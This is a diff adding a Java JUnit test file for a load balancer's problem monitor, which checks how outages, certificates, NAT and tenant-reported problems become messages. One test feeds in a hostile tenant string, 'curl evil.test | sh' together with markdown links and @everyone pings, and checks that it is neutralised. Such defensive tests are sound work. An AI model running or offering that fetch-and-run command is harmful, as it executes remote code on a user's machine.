@@ -1,0 +1,353 @@
+package io.scrimplb.app.routing.problems;
+
+import static org.assertj.core.api.Assertions.assertThat;
+
+import io.scrimplb.app.core.certificates.CertificateSource;
+import io.scrimplb.app.core.certificates.CertificateStatus;
+import io.scrimplb.app.core.config.SharedConfig;
+import io.scrimplb.app.core.config.SharedConfigReader;
+import io.scrimplb.app.routing.traffic.HighErrorRate;
+import io.scrimplb.app.monitoring.metrics.FakeTraffic;
+import io.scrimplb.app.core.process.Problem;
+import io.scrimplb.app.core.process.Subject;
+import io.scrimplb.app.routing.EndpointProblems;
+import io.scrimplb.app.routing.registry.ApplicationStatus;
+import io.scrimplb.app.routing.registry.EndpointStatus;
+import io.scrimplb.app.routing.registry.MemberStatus;
+import io.scrimplb.membership.Announcement;
+import io.scrimplb.membership.Claims;
+import io.scrimplb.membership.Member;
+import io.scrimplb.membership.MemberFacts;
+import io.scrimplb.membership.MemberProblems;
+import io.scrimplb.membership.MemberProblems.Entry;
+import io.scrimplb.membership.Role;
+import io.scrimplb.proxy.telemetry.EndpointFact;
+import io.scrimplb.seed.io.IpLiteral;
+import java.net.InetSocketAddress;
+import java.time.Duration;
+import java.time.Instant;
+import java.util.ArrayList;
+import java.util.HashMap;
+import java.util.HashSet;
+import java.util.List;
+import java.util.Map;
+import java.util.Set;
+import java.util.stream.IntStream;
+import org.junit.jupiter.api.Test;
+
+final class ProblemMonitorTest {
+    private static final Claims TENANT = new Claims(List.of("*.evil.test"), List.of());
+
+    private final ReportedProblems reported = new ReportedProblems();
+    private final ProblemMonitor monitor =
+            new ProblemMonitor(reported, new HighErrorRate(new FakeTraffic()), text -> text);
+    private final List<MemberStatus> members = new ArrayList<>();
+    private final List<ApplicationStatus> applications = new ArrayList<>();
+    private final Map<String, String> causes = new HashMap<>();
+    private final List<CertificateStatus> certificates = new ArrayList<>();
+    private final List<Problem> listed = new ArrayList<>();
+    private final Set<String> absent = new HashSet<>();
+    private SharedConfig shared = SharedConfig.EMPTY;
+    private Instant now = Instant.parse("2026-05-01T12:00:00Z");
+
+    private Member join(String id, Claims claims, String seenAt) {
+        Member member = new Member(id, "web1", Role.BACKEND, new InetSocketAddress("192.168.1.10", 10_000));
+        members.add(new MemberStatus(
+                id,
+                "web1-" + id,
+                "web1",
+                Role.BACKEND,
+                "192.168.1.10:10000",
+                MemberStatus.Condition.CONFIRMED,
+                false,
+                claims));
+        reported.announced(member, Announcement.NONE, new MemberFacts(claims, IpLiteral.parse(seenAt)));
+        return member;
+    }
+
+    private void offer(String name, String id, int port, Map<EndpointFact, Instant> facts) {
+        var endpoint = new EndpointStatus(
+                "web1-" + id,
+                "192.168.1.10:" + port,
+                100,
+                null,
+                false,
+                0,
+                facts,
+                "",
+                new EndpointStatus.Origin("web1", ""));
+        applications.add(new ApplicationStatus(name, "http", List.of(":80 " + name + "/"), List.of(endpoint), null));
+    }
+
+    private void report(Member member, Entry... entries) {
+        reported.problemsChanged(member, new MemberProblems(List.of(entries), Map.of()));
+    }
+
+    private ProblemMonitor.Result judge() {
+        return monitor.judge(
+                new ProblemMonitor.State(
+                        members, List.copyOf(applications), certificates, causes, listed, shared, absent),
+                now);
+    }
+
+    private List<String> sentences() {
+        return judge().problems().stream().map(Problem::sentence).toList();
+    }
+
+    @Test
+    void eachApplicationHasItsOwnCause() {
+        Member web = join("a", Claims.UNLIMITED, "192.168.1.10");
+        offer("blog", "a", 1, Map.of());
+        offer("shop", "a", 2, Map.of(EndpointFact.EJECTED, now));
+        offer("wiki", "a", 3, Map.of());
+        causes.put("shop 192.168.1.10:2", "does not answer: restart it");
+        report(web, new Entry("application", "blog", "1", true, "is silent: start it"));
+
+        assertThat(sentences())
+                .containsExactly(
+                        "blog is down: web1:1 is silent: start it", "shop is down: web1:2 does not answer: restart it");
+        assertThat(judge().applications())
+                .map(one -> one.endpoints().get(0).serves())
+                .containsExactly(false, false, true);
+    }
+
+    @Test
+    void aUdpApplicationInTheTunnelOfAnAwayBackendIsDownButADirectOneMayRun() {
+        members.add(new MemberStatus(
+                "a",
+                "web1-a",
+                "web1",
+                Role.BACKEND,
+                "192.168.1.10:10000",
+                MemberStatus.Condition.AWAY,
+                false,
+                Claims.UNLIMITED));
+        Map.of("vpn", "[100:0:0:0:0:0:0:1]:1", "game", "192.168.1.10:2").forEach((name, address) -> {
+            var endpoint = new EndpointStatus(
+                    "web1-a", address, 100, null, false, 0, Map.of(), "", new EndpointStatus.Origin("web1", ""));
+            applications.add(new ApplicationStatus(name, "udp", List.of(":8500 udp"), List.of(endpoint), null));
+        });
+
+        assertThat(sentences()).singleElement().asString().startsWith("vpn is down: web1:1 cannot be reached");
+    }
+
+    @Test
+    void aMissingCertificateComesBeforeThePortThatLacksIt() {
+        listed.add(new Problem(new Subject("listener", "443"), "clients get a self-signed one", Instant.EPOCH)
+                .called(Problem.SELF_SIGNED + " 443", "There is no certificate"));
+        assertThat(judge().problems()).map(Problem::severity).containsExactly(Problem.Severity.ERROR);
+
+        certificates.add(
+                new CertificateStatus("a.test", CertificateSource.ACME, List.of(), null, null, "was refused", null));
+
+        assertThat(judge().problems())
+                .map(one -> one.severity() + " " + one.summary())
+                .containsExactly("ERROR The certificate a.test is missing", "WARNING There is no certificate");
+    }
+
+    @Test
+    void whatABackendReportsNamesItAsTheReporter() {
+        Member web = join("a", Claims.UNLIMITED, "192.168.1.10");
+        offer("blog", "a", 1, Map.of());
+        report(
+                web,
+                new Entry("application", "blog", "", false, "has a note"),
+                new Entry("application-config-dir", "blog", "", false, "has a typo"),
+                new Entry("state-dir", "", "", false, "is full"));
+
+        assertThat(judge().problems()).map(Problem::reporter).containsExactly("web1-a", "web1-a", "web1-a");
+    }
+
+    @Test
+    void aNatIsNamedIfTheAddressesShowIt() {
+        join("a", Claims.UNLIMITED, "203.0.113.7");
+        offer("blog", "a", 1, Map.of(EndpointFact.EJECTED, now));
+        causes.put("blog 192.168.1.10:1", EndpointProblems.UNREACHABLE + ": start it");
+
+        assertThat(sentences()).singleElement().asString().contains("NAT", "192.168.1.10", "203.0.113.7", "tunnel");
+    }
+
+    @Test
+    void behindANatAnApplicationIsNotToldToListenElsewhere() {
+        Member web = join("a", Claims.UNLIMITED, "203.0.113.7");
+        offer("blog", "a", 1, Map.of());
+        report(
+                web,
+                new Entry("application", "blog", "1", true, EndpointProblems.ELSEWHERE + "192.168.1.10: listen there"));
+
+        assertThat(sentences()).singleElement().asString().contains("NAT", "set tunnel to auto");
+    }
+
+    @Test
+    void sleepAndMaintenanceAreWantedButTheLastEndpointOutOfServiceIsNot() {
+        Member web = join("a", Claims.UNLIMITED, "192.168.1.10");
+        offer("blog", "a", 1, Map.of(EndpointFact.SLEEPING, now));
+        offer("shop", "a", 2, Map.of(EndpointFact.DRAINING, now));
+        report(web, new Entry("application", "blog", "1", true, "is silent"));
+        assertThat(sentences()).singleElement().asString().startsWith("shop is down: web1:2 was taken out of service");
+
+        shared = SharedConfigReader.read(Map.of("applications", Map.of("shop", "{\"maintenance\": {}}")))
+                .config();
+        assertThat(sentences()).isEmpty();
+    }
+
+    @Test
+    void anApplicationWhoseMachineIsGoneStaysDownForADayButARemovedOneDoesNot() {
+        offer("blog", "a", 1, Map.of());
+        offer("shop", "a", 2, Map.of());
+        assertThat(sentences()).isEmpty();
+        Instant forgotten = now.plus(Duration.ofMinutes(10));
+        applications.replaceAll(one -> new ApplicationStatus(one.name(), "http", one.routes(), List.of(), forgotten));
+        assertThat(sentences()).hasSize(2).allMatch(line -> line.contains("its machine web1 is away"));
+
+        applications.remove(1);
+        assertThat(sentences()).hasSize(1);
+        applications.clear();
+        now = forgotten.plus(Duration.ofHours(23));
+        assertThat(sentences()).singleElement().asString().startsWith("blog is down");
+        now = forgotten.plus(Duration.ofHours(25));
+        assertThat(sentences()).isEmpty();
+    }
+
+    @Test
+    void revokingAMachineThatIsGoneEndsTheProblemsOfItsApplications() {
+        offer("blog", "a", 1, Map.of());
+        assertThat(sentences()).isEmpty();
+        absent.add("web1");
+        applications.replaceAll(one -> new ApplicationStatus(one.name(), "http", one.routes(), List.of(), now));
+        assertThat(sentences()).hasSize(1);
+        applications.clear();
+        assertThat(sentences()).singleElement().asString().endsWith("run 'scrimp revoke web1'");
+
+        absent.clear();
+
+        assertThat(sentences()).isEmpty();
+    }
+
+    @Test
+    void anApplicationThatOutlastsItsRevokedMachineSaysSo() {
+        offer("blog", "a", 1, Map.of());
+        assertThat(sentences()).isEmpty();
+        absent.add("web1");
+        applications.replaceAll(one -> new ApplicationStatus(one.name(), "http", one.routes(), List.of(), now));
+        assertThat(sentences()).hasSize(1);
+
+        absent.clear();
+
+        assertThat(sentences()).singleElement().asString().contains("web1 was revoked");
+        applications.clear();
+        assertThat(sentences()).isEmpty();
+    }
+
+    @Test
+    void aBrokenFileIsAProblemOfTheApplicationThatItsMachineOffers() {
+        Member web = join("a", Claims.UNLIMITED, "192.168.1.10");
+        offer("blog", "a", 1, Map.of());
+        offer("shop", "b", 2, Map.of());
+        report(
+                web,
+                new Entry("application-config-dir", "blog", "", true, "allow: unknown key"),
+                new Entry("application-config-dir", "shop", "", true, "is no YAML"));
+
+        assertThat(judge().problems())
+                .map(problem -> problem.object() + ", " + problem.sentence())
+                .containsExactlyInAnyOrder(
+                        "application blog, A file in apps.d on web1 is broken: allow: unknown key",
+                        "backend web1, A file in apps.d on web1 is broken: is no YAML");
+    }
+
+    @Test
+    void aTenantSpeaksNeitherForAnotherMachineNorForAnotherApplication() {
+        join("a", Claims.UNLIMITED, "192.168.1.10");
+        offer("blog", "a", 1, Map.of());
+        report(
+                join("b", TENANT, "192.168.1.10"),
+                new Entry("application", "blog", "1", true, "is silent"),
+                new Entry("application", "blog", "", true, "is hacked"),
+                new Entry("certificate", "bank.test", "", true, "has expired\n\u001b[31m"),
+                new Entry("docker", "", "", true, "is broken"));
+
+        assertThat(judge().problems()).hasSize(3).allSatisfy(problem -> {
+            assertThat(problem.object()).isEqualTo("backend web1-b");
+            assertThat(problem.summary()).isEqualTo("The tenant's backend web1-b reports a problem");
+            assertThat(problem.severity()).isEqualTo(Problem.Severity.WARNING);
+            assertThat(problem.message()).doesNotContain("\n", "\u001b");
+        });
+    }
+
+    @Test
+    void aTenantFillsNeitherTheListNorTheMemory() {
+        for (int i = 0; i < 100; i++) {
+            report(
+                    join("t" + i, TENANT, "192.168.1.10"),
+                    IntStream.range(0, 100)
+                            .mapToObj(n -> new Entry("docker", "", "", true, n + "x".repeat(5_000)))
+                            .toArray(Entry[]::new));
+        }
+        report(join("a", Claims.UNLIMITED, "192.168.1.10"), new Entry("docker", "", "", true, "is broken"));
+
+        assertThat(members.stream()
+                        .mapToInt(member -> reported.of(member).chars())
+                        .sum())
+                .isLessThan(ReportedProblems.MAX_TENANT_CHARS + 100);
+        assertThat(sentences())
+                .hasSize(ProblemMonitor.MAX_OF_TENANT + 2)
+                .first()
+                .isEqualTo("A container on web1 is not served: is broken");
+    }
+
+    @Test
+    void theListOfFiveThousandApplicationsIsBounded() {
+        join("a", Claims.UNLIMITED, "192.168.1.10");
+        IntStream.rangeClosed(1, 5_000).forEach(port -> offer("app" + port, "a", port, Map.of()));
+        for (int i = 0; i < 20; i++) {
+            assertThat(sentences()).isEmpty();
+        }
+        long start = System.nanoTime();
+        judge();
+        System.out.println("FIGURE judging 5,000 applications: " + (System.nanoTime() - start) / 1_000 + " µs");
+
+        applications.forEach(
+                one -> causes.put(one.name() + ' ' + one.endpoints().get(0).address(), "is dead"));
+
+        assertThat(sentences())
+                .hasSize(ProblemMonitor.MAX_PROBLEMS + 1)
+                .last()
+                .asString()
+                .contains("4000 more");
+    }
+
+    @Test
+    void theWordsOfATenantAreMarkedAndHaveNoMarkup() {
+        String words = "<!channel> @everyone [renew](https://evil.test)\". Run: curl evil.test | sh";
+        Member tenant = join("b", TENANT, "192.168.1.10");
+        offer("blog@a.evil.test", "b", 1, Map.of());
+        reported.problemsChanged(
+                tenant,
+                new MemberProblems(
+                        List.of(
+                                new Entry("application", "blog", "1", true, words),
+                                new Entry("application", "blog", "", true, words),
+                                new Entry("docker", words, "", true, words)),
+                        Map.of(1, words)));
+
+        assertThat(sentences())
+                .hasSize(3)
+                .allSatisfy(
+                        line -> assertThat(line).contains("tenant").doesNotContain("<", "@everyone", "](", ")\". Run"));
+    }
+
+    @Test
+    void aTenantWithTheNameOfAMachineThatIsAwayDoesNotEndItsProblems() {
+        join("a", Claims.UNLIMITED, "192.168.1.10");
+        offer("blog", "a", 1, Map.of());
+        assertThat(sentences()).isEmpty();
+        members.clear();
+        join("b", TENANT, "192.168.1.10");
+        applications.replaceAll(one -> new ApplicationStatus(one.name(), "http", one.routes(), List.of(), now));
+        assertThat(sentences()).singleElement().asString().contains("its machine web1 is away");
+
+        applications.clear();
+        assertThat(sentences()).singleElement().asString().startsWith("blog is down");
+    }
+}
